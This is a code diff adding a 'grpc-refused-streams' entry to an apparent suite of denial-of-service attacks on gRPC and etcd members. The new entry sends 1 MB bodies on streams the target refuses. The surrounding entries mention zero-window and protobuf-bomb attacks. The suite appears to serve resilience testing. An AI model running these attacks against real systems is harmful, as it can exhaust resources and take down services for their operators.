@@ -102,6 +102,19 @@ export const grpcZeroWindow: Attack = {
   },
 };
 
+export const grpcRefusedStreams: Attack = {
+  name: 'grpc-refused-streams',
+  summary: 'sends 1 MB on each of many streams that the member refuses',
+  run: async (target) => {
+    const body = Buffer.alloc(1_000_000);
+    const refused = [headerBlock('/', { ':method': 'HEAD' }), headerBlock('/')];
+    await send(
+      target,
+      refused.map((headers) => calls(1, (stream) => callFrames(stream, headers, body))),
+    );
+  },
+};
+
 export const grpcProtobufBombs: Attack = {
   name: 'grpc-protobuf-bombs',
   summary: 'sends etcd transactions with a million empty operations, or with 5,000 levels',
